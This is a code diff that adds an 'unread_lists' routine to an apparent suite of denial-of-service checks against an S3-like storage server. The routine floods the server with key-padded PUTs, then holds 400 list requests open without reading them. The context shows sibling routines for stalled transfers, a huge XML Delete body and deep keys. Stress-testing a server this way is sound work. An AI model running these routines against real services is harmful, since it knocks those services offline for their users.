@@ -42,6 +42,16 @@ def stalled_downloads(target):
         connection.close()
 
 
+def unread_lists(target):
+    """Many clients ask for a list whose keys grow to five times their size in XML, and read nothing."""
+    with ThreadPoolExecutor(8) as pool:
+        list(pool.map(lambda number: send(target, "PUT", f"/costly/wide/{number}" + "%26" * 1000), range(1000)))
+    connections = [begin(target, "GET", "/costly?list-type=2&prefix=wide", {}) for _ in range(400)]
+    time.sleep(5)
+    for connection in connections:
+        connection.close()
+
+
 def empty_elements(target):
     """Each four bytes of a document become an element in memory."""
     document = b"<Delete>" + b"<a/>" * 250_000 + b"</Delete>"
@@ -57,4 +67,4 @@ def deep_keys(target):
     send(target, "GET", "/costly?list-type=2")
 
 
-ATTACKS = [stalled_uploads, stalled_downloads, empty_elements, deep_keys]
+ATTACKS = [stalled_uploads, stalled_downloads, unread_lists, empty_elements, deep_keys]
